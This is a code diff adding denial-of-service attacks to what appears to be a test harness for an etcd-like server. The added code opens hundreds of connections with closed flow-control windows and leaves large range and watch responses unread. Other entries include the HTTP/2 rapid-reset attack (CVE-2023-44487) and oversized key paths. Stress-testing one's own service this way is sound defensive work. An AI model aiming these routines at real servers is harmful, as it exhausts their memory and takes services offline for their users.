@@ -82,6 +82,31 @@ export const ATTACKS: Readonly<Record<string, Attack>> = {
       hold(port, 5, (socket) => socket.resume().write(calls));
     },
   },
+  "unread-ranges-on-many-connections": {
+    target: "node",
+    async start({ port }) {
+      await putLargeFolder(port);
+      const range = rpc.newRangeRequest({ key: Buffer.from("large/"), rangeEnd: Buffer.from("large0") });
+      const call = Buffer.concat([CLOSED_WINDOW, grpcCalls(1, "KV/Range", rpc.encodeRangeRequest(range))]);
+      hold(port, 200, (socket) => socket.resume().write(call));
+    },
+  },
+  "unread-json-on-many-connections": {
+    target: "node",
+    async start({ port }) {
+      await putLargeFolder(port);
+      const body = JSON.stringify({ key: btoa("large/"), range_end: btoa("large0") });
+      const head = `POST /v3/kv/range HTTP/1.1\r\nHost: x\r\nContent-Length: ${body.length}`;
+      hold(port, 200, (socket) => socket.write(`${head}\r\n\r\n${body}`));
+    },
+  },
+  "unread-watches-on-many-connections": {
+    target: "node",
+    async start({ port }) {
+      await putLargeFolder(port);
+      leaveWatchesUnread(port, "large", 1000, 1);
+    },
+  },
   "slashes-in-a-key": {
     target: "node",
     start: ({ port }) => void repeat({ port, path: `/ui/keys?key=${"/".repeat(60_000)}` }),
@@ -134,9 +159,14 @@ async function newLargeToken(port: number, size: number, members: number): Promi
   return token;
 }
 
-async function putLargeValue(port: number): Promise<void> {
-  const put = JSON.stringify({ key: btoa("large/a"), value: btoa("v".repeat(258_000)) });
+async function putLargeValue(port: number, name = "a"): Promise<void> {
+  const put = JSON.stringify({ key: btoa(`large/${name}`), value: btoa("v".repeat(258_000)) });
   await sendOk({ port, method: "POST", path: "/v3/kv/put" }, put);
+}
+
+/** Stores 5 MB, which is more than the operating system buffers for a connection. */
+async function putLargeFolder(port: number): Promise<void> {
+  for (let at = 0; at < 20; at++) await putLargeValue(port, String(at));
 }
 
 /** Opens and resets 20,000 streams a second on each connection (CVE-2023-44487). */
@@ -166,11 +196,11 @@ async function watchLargeToken({ port }: Victim): Promise<void> {
   leaveWatchesUnread(port, `/_etcd/registry/${await newLargeToken(port, 9, 32)}/members`);
 }
 
-/** Opens 5,000 watches on the whole history of a folder, with a flow-control window of 0. */
-function leaveWatchesUnread(port: number, folder: string): void {
+/** Opens watches on the whole history of a folder, with a flow-control window of 0. */
+function leaveWatchesUnread(port: number, folder: string, connections = 50, streams = 100): void {
   const range = { key: Buffer.from(`${folder}/`), rangeEnd: Buffer.from(`${folder}0`) };
   const createRequest = rpc.newWatchCreateRequest({ ...range, startRevision: 1 });
   const watch = rpc.encodeWatchRequest(rpc.newWatchRequest({ createRequest }));
-  const calls = Buffer.concat([CLOSED_WINDOW, grpcCalls(100, "Watch/Watch", watch)]);
-  hold(port, 50, (socket) => socket.resume().write(calls));
+  const calls = Buffer.concat([CLOSED_WINDOW, grpcCalls(streams, "Watch/Watch", watch)]);
+  hold(port, connections, (socket) => socket.resume().write(calls));
 }
